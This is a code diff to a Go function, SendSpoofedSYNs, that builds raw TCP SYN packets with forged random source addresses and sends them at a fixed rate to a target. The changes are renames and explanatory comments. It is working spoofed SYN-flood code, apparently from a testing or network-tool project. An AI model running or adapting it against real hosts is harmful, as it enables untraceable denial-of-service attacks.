@@ -62,8 +62,9 @@ func (h *Host) SendSpoofedSYNs(ctx context.Context, from netip.Prefix, to netip.
 		case <-tick.C:
 		}
 
-		due := int(time.Since(start).Seconds() * float64(rate))
-		for ; sent < due && ctx.Err() == nil; sent++ {
+		// Catch up with the number of SYNs that should have been sent by now.
+		wanted := int(time.Since(start).Seconds() * float64(rate))
+		for ; sent < wanted && ctx.Err() == nil; sent++ {
 			err := unix.Sendto(fd, buildSYN(randomAddr(from), to), 0, dst)
 			if err != nil && !errors.Is(err, unix.EINTR) && !errors.Is(err, unix.ENOBUFS) {
 				return sent, fmt.Errorf("send a SYN: %w", err)
@@ -72,14 +73,15 @@ func (h *Host) SendSpoofedSYNs(ctx context.Context, from netip.Prefix, to netip.
 	}
 }
 
+// randomAddr returns a random address in p.
 func randomAddr(p netip.Prefix) netip.Addr {
 	b := p.Masked().Addr().AsSlice()
 	for i := range b {
-		free := byte(0xff)
-		if n := p.Bits() - 8*i; n > 0 {
-			free >>= min(n, 8)
+		hostMask := byte(0xff)
+		if prefixBits := p.Bits() - 8*i; prefixBits > 0 {
+			hostMask >>= min(prefixBits, 8)
 		}
-		b[i] |= byte(rand.Uint32()) & free
+		b[i] |= byte(rand.Uint32()) & hostMask
 	}
 	a, _ := netip.AddrFromSlice(b)
 	return a
@@ -96,9 +98,9 @@ func buildSYN(from netip.Addr, to netip.AddrPort) []byte {
 		8, 10, 0, 0, 0, 1, 0, 0, 0, 0, // timestamps
 		1, 3, 3, 7, // padding and window scale
 	}
-	binary.BigEndian.PutUint16(tcp, uint16(1024+rand.N(64000)))
+	binary.BigEndian.PutUint16(tcp, uint16(1024+rand.N(64000))) // source port
 	binary.BigEndian.PutUint16(tcp[2:], to.Port())
-	binary.BigEndian.PutUint32(tcp[4:], rand.Uint32())
+	binary.BigEndian.PutUint32(tcp[4:], rand.Uint32()) // sequence number
 
 	// The TCP checksum also covers a pseudo-header with the addresses, the protocol and the length.
 	src := from.AsSlice()
@@ -109,18 +111,20 @@ func buildSYN(from netip.Addr, to netip.AddrPort) []byte {
 			sum += uint32(binary.BigEndian.Uint16(part[i:]))
 		}
 	}
-	sum = sum>>16 + sum&0xffff
+	sum = sum>>16 + sum&0xffff // add the carries, here and once more below (RFC 1071)
 	binary.BigEndian.PutUint16(tcp[16:], ^uint16(sum>>16+sum&0xffff))
 
-	var head []byte
+	var ipHeader []byte
 	if from.Is4() {
-		head = []byte{0: 4<<4 | 5, 8: 64, 9: unix.IPPROTO_TCP, 19: 0} // the kernel fills in the length, ID and checksum
-		copy(head[12:], src)
-		copy(head[16:], dst)
+		// Set the version and header length, the TTL and the protocol. The kernel adds the length, ID and checksum.
+		ipHeader = []byte{0: 4<<4 | 5, 8: 64, 9: unix.IPPROTO_TCP, 19: 0}
+		copy(ipHeader[12:], src)
+		copy(ipHeader[16:], dst)
 	} else {
-		head = []byte{0: 6 << 4, 5: byte(len(tcp)), 6: unix.IPPROTO_TCP, 7: 64, 39: 0}
-		copy(head[8:], src)
-		copy(head[24:], dst)
+		// Set the version, the payload length, the next header and the hop limit.
+		ipHeader = []byte{0: 6 << 4, 5: byte(len(tcp)), 6: unix.IPPROTO_TCP, 7: 64, 39: 0}
+		copy(ipHeader[8:], src)
+		copy(ipHeader[24:], dst)
 	}
-	return append(head, tcp...)
+	return append(ipHeader, tcp...)
 }
